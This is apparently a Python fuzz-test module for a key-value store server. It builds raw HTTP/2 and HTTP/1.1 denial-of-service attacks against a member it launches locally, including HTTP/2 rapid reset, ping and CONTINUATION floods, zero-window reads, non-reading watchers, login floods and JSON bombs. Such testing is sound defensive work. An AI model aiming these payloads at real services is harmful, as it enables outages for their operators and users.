"""Denial-of-service attacks on `kvcluster serve` by an unprivileged client that builds raw HTTP/2 frames."""

from __future__ import annotations

import socket
import time
from collections.abc import AsyncIterator
from contextlib import ExitStack, asynccontextmanager, closing, suppress
from pathlib import Path
from tempfile import TemporaryDirectory

from kvcluster import pb
from kvcluster.client import PutOp, RemoteClient, connect
from kvcluster.cluster import ProcessCluster
from kvcluster.wire import PREFACE, frames
from kvcluster.wire.blocks import encode_block
from tests.fuzz.measuring import Attack, Group, Target

KEYS = 20_000
FLOOD_S = 0.5
CONNECT_TIMEOUT_S = 30
ALL = pb.RangeRequest(key=b"\0", range_end=b"\0").SerializeToString()
RANGE, PUT, TXN, WATCH = (f"/etcdserverpb.{name}" for name in ("KV/Range", "KV/Put", "KV/Txn", "Watch/Watch"))


@asynccontextmanager
async def run_member(*flags: str) -> AsyncIterator[tuple[Target, RemoteClient]]:
    """Starts a member in its own process. Yields it and a client, with which the caller replaces the target's `request`."""
    with TemporaryDirectory() as directory:
        async with ProcessCluster(
            members=1, base_port=0, state_dir=Path(directory) / "state", serve_args=flags
        ) as cluster:
            (url,) = cluster.client_urls
            (status,) = await cluster.status()
            host, _, port = url.removeprefix("http://").rpartition(":")
            async with await connect(url) as client:
                yield Target(host, int(port), status.pid, client.status), client


@asynccontextmanager
async def start() -> AsyncIterator[Target]:
    """A member with KEYS keys. The other client puts a key and reads a small range."""
    async with run_member() as (target, client):
        for first in range(0, KEYS, 100):
            await client.txn(success=[PutOp(b"k/%05d" % number, b"v" * 50) for number in range(first, first + 100)])

        async def request() -> None:
            await client.put(b"innocent", b"value")
            await client.range(b"k/00001", b"k/00005")

        yield target._replace(request=request)


@asynccontextmanager
async def start_with_users() -> AsyncIterator[Target]:
    """A member with authentication, whose logins take 30 ms of CPU time. The other client logs in as root."""
    async with run_member("--bcrypt-cost=9") as (target, client):
        await client.user_add("root", "secret")
        await client.user_grant_role("root", "root")
        await client.auth_enable()
        yield target._replace(request=lambda: client.authenticate("root", "secret"))


def open_tcp(target: Target) -> socket.socket:
    return socket.create_connection((target.host, target.port), timeout=CONNECT_TIMEOUT_S)


def open_http2(target: Target, *settings: tuple[int, int], window: int = 0) -> socket.socket:
    """window: how many bytes the server may send on the connection, in addition to the default."""
    connection = open_tcp(target)
    connection.sendall(PREFACE + frames.settings_frame(dict(settings)))
    if window:
        connection.sendall(frames.window_update(0, window))
    return connection


def request_headers(stream: int, path: str) -> bytes:
    fields = [(b":method", b"POST"), (b":scheme", b"http"), (b":path", path.encode()), (b":authority", b"a")]
    block = encode_block([*fields, (b"content-type", b"application/grpc"), (b"te", b"trailers")])
    return frames.frame(frames.HEADERS, frames.END_HEADERS, stream, block)


def call(stream: int, path: str, message: bytes, *, cancel: bool = False) -> bytes:
    """A complete gRPC request. cancel: followed by the frame that cancels it."""
    body = frames.frame(frames.DATA, frames.END_STREAM, stream, b"\0" + len(message).to_bytes(4, "big") + message)
    return request_headers(stream, path) + body + (frames.rst_stream(stream, frames.CANCEL) if cancel else b"")


def flood(connection: socket.socket, data: bytes, seconds: float = FLOOD_S) -> None:
    """Sends the same data repeatedly without reading, until the time is over or the server closes the connection."""
    end = time.monotonic() + seconds
    connection.settimeout(0.1)
    while time.monotonic() < end:
        try:
            connection.send(data)
        except TimeoutError:
            pass
        except OSError:
            return


# ---- HTTP/2 ----


def rapid_reset(target: Target) -> None:
    """1,000 reads of all keys, each cancelled at once (CVE-2023-44487)."""
    with closing(open_http2(target)) as connection:
        connection.sendall(b"".join(call(number, RANGE, ALL, cancel=True) for number in range(1, 2000, 2)))


def reads_with_a_closed_window(target: Target) -> None:
    """300 reads of all keys by a client whose flow-control window of 0 bytes allows no response."""
    with closing(open_http2(target, (frames.INITIAL_WINDOW_SIZE, 0))) as connection:
        connection.sendall(b"".join(call(number, RANGE, ALL) for number in range(1, 600, 2)))
        time.sleep(2)


def transactions_that_read_all_keys(target: Target) -> None:
    """They also write, so they go through the Raft log, and every member executes their reads."""
    everything = pb.RequestOp(request_range=pb.RangeRequest(key=b"\0", range_end=b"\0"))
    put = pb.RequestOp(request_put=pb.PutRequest(key=b"attack"))
    message = pb.TxnRequest(success=[put, everything]).SerializeToString()
    with closing(open_http2(target, (frames.INITIAL_WINDOW_SIZE, 0))) as connection:
        connection.sendall(b"".join(call(number, TXN, message) for number in range(1, 200, 2)))
        time.sleep(1)


def pings(target: Target) -> None:
    with closing(open_http2(target)) as connection:
        flood(connection, frames.frame(frames.PING, 0, 0, bytes(8)) * 4000)


def settings(target: Target) -> None:
    with closing(open_http2(target)) as connection:
        flood(connection, frames.settings_frame({frames.INITIAL_WINDOW_SIZE: 65_535}) * 2000)


def empty_continuations(target: Target) -> None:
    with closing(open_http2(target)) as connection:
        connection.sendall(frames.frame(frames.HEADERS, 0, 1))
        flood(connection, frames.frame(frames.CONTINUATION, 0, 1) * 5000)


def unfinished_puts(target: Target) -> None:
    """200 puts of 1.5 MB, of which the client sends only the first MB."""
    part = frames.frame(frames.DATA, 0, 0, bytes(frames.DEFAULT_FRAME_SIZE))
    with closing(open_http2(target)) as connection:
        connection.settimeout(0.5)
        try:
            for stream in range(1, 400, 2):
                first = frames.frame(frames.DATA, 0, stream, b"\0" + (1_500_000).to_bytes(4, "big"))
                connection.sendall(request_headers(stream, PUT) + first)
                for _ in range(60):
                    connection.sendall(part[:5] + stream.to_bytes(4, "big") + part[9:])
        except OSError:
            pass  # the server closed the connection, which is a good defense


def watchers_that_do_not_read(target: Target) -> None:
    """10,000 watchers on one stream, for the key that the other client writes."""
    create = pb.WatchRequest(create_request=pb.WatchCreateRequest(key=b"innocent")).SerializeToString()
    message = b"\0" + len(create).to_bytes(4, "big") + create
    with closing(open_http2(target, (frames.INITIAL_WINDOW_SIZE, frames.MAX_WINDOW), window=1 << 30)) as connection:
        connection.sendall(request_headers(1, WATCH))
        for _ in range(100):
            connection.sendall(frames.frame(frames.DATA, 0, 1, message * 100))
        time.sleep(1)


def _put_large_values(target: Target, count: int) -> None:
    """Puts values of 100 kB on a few keys, and waits for the responses."""
    message = pb.PutRequest(key=b"large/%%", value=bytes(100_000)).SerializeToString()
    with closing(open_http2(target)) as connection:
        for number in range(count):
            body = b"\0" + len(message).to_bytes(4, "big") + message.replace(b"%%", b"%02d" % (number % 50))
            pieces = [
                body[at : at + frames.DEFAULT_FRAME_SIZE] for at in range(0, len(body), frames.DEFAULT_FRAME_SIZE)
            ]
            stream = 2 * number + 1
            connection.sendall(request_headers(stream, PUT))
            for piece in pieces[:-1]:
                connection.sendall(frames.frame(frames.DATA, 0, stream, piece))
            connection.sendall(frames.frame(frames.DATA, frames.END_STREAM, stream, pieces[-1]))
            connection.recv(1 << 16)


def _open_greedy(target: Target) -> socket.socket:
    """A connection that allows the server to send 1 GB, and never reads."""
    return open_http2(target, (frames.INITIAL_WINDOW_SIZE, frames.MAX_WINDOW), window=1 << 30)


def watches_on_many_connections(target: Target) -> None:
    """1,000 connections that watch all keys and never read, while another client puts large values."""
    create = pb.WatchRequest(create_request=pb.WatchCreateRequest(key=b"\0", range_end=b"\0")).SerializeToString()
    message = b"\0" + len(create).to_bytes(4, "big") + create
    with ExitStack() as stack:
        for _ in range(1000):
            connection = stack.enter_context(closing(_open_greedy(target)))
            connection.sendall(request_headers(1, WATCH) + frames.frame(frames.DATA, 0, 1, message))
        _put_large_values(target, 300)


def large_reads_on_many_connections(target: Target) -> None:
    """100 connections that read all keys, 5 MB, twenty times, but never their responses."""
    _put_large_values(target, 50)
    with ExitStack() as stack:
        for _ in range(100):
            connection = stack.enter_context(closing(_open_greedy(target)))
            connection.sendall(b"".join(call(number, RANGE, ALL) for number in range(1, 40, 2)))
        time.sleep(3)  # long enough for a backlog of some hundred megabytes, which the server must return


def idle_connections(target: Target) -> None:
    """500 connections. Half of them send the beginning of HTTP/2, the others nothing."""
    connections = [open_tcp(target) for _ in range(500)]
    for connection in connections[::2]:
        connection.sendall(PREFACE + frames.settings_frame({}))
    time.sleep(0.5)
    for connection in connections:
        connection.close()


def large_headers(target: Target) -> None:
    """1,000 reads, each with a new header of 14 kB."""
    message = pb.RangeRequest(key=b"a").SerializeToString()
    body = b"\0" + len(message).to_bytes(4, "big") + message
    with closing(open_http2(target)) as connection:
        for stream in range(1, 2000, 2):
            fields = [(b":method", b"POST"), (b":scheme", b"http"), (b":path", RANGE.encode()), (b":authority", b"a")]
            block = encode_block([*fields, (b"content-type", b"application/grpc"), (b"x%d" % stream, b"v" * 14_000)])
            connection.sendall(frames.frame(frames.HEADERS, frames.END_HEADERS, stream, block))
            connection.sendall(frames.frame(frames.DATA, frames.END_STREAM, stream, body))


def _logins(count: int) -> bytes:
    message = pb.AuthenticateRequest(name="root", password="wrong").SerializeToString()
    return b"".join(call(number, "/etcdserverpb.Auth/Authenticate", message) for number in range(1, 2 * count, 2))


def abandoned_logins(target: Target) -> None:
    """900 logins by a client that disconnects after half a second."""
    with closing(open_http2(target)) as connection:
        connection.sendall(_logins(900))
        time.sleep(0.5)


def many_logins(target: Target) -> None:
    """900 logins by a client that stays connected."""
    with closing(open_http2(target)) as connection:
        connection.sendall(_logins(900))
        time.sleep(1.5)


# ---- HTTP/1.1 ----


def post(target: Target, path: str, body: bytes) -> None:
    """Sends a request and waits for the beginning of the response."""
    request = f"POST {path} HTTP/1.1\r\nHost: localhost\r\nConnection: close\r\nContent-Length: {len(body)}\r\n\r\n"
    with closing(open_tcp(target)) as connection, suppress(OSError):
        connection.sendall(request.encode() + body)
        connection.recv(1000)


def json_bombs(target: Target) -> None:
    post(target, "/v3/kv/range", b"[" * 100_000)
    post(target, "/v3/kv/txn", b'{"success":[{"requestTxn":' * 5000 + b"{}" + b"}]}" * 5000)
    post(target, "/v3/kv/range", b'{"key":"YQ==","limit":' + b"9" * 2_000_000 + b"}")
    post(target, "/v3/kv/range", b'{"key":"YQ==","limit":"' + b"9" * 2_000_000 + b'"}')


def reads_over_the_gateway(target: Target) -> None:
    """30 connections, each with a read of all keys as JSON, that close without reading the response."""
    body = b'{"key":"AA==","range_end":"AA=="}'
    request = b"POST /v3/kv/range HTTP/1.1\r\nHost: localhost\r\nContent-Length: %d\r\n\r\n" % len(body)
    connections = [open_tcp(target) for _ in range(30)]
    for connection in connections:
        connection.sendall(request + body)
    time.sleep(1)
    for connection in connections:
        connection.close()


_ATTACKS: tuple[Attack, ...] = (
    rapid_reset, reads_with_a_closed_window, transactions_that_read_all_keys, pings, settings, empty_continuations,
    unfinished_puts, large_headers, watchers_that_do_not_read, watches_on_many_connections,
    large_reads_on_many_connections, idle_connections, json_bombs, reads_over_the_gateway,
)  # fmt: skip

STORE = Group("store", start, {attack.__name__: attack for attack in _ATTACKS})
STORE_WITH_USERS = Group(
    "store with users", start_with_users, {attack.__name__: attack for attack in (abandoned_logins, many_logins)}
)
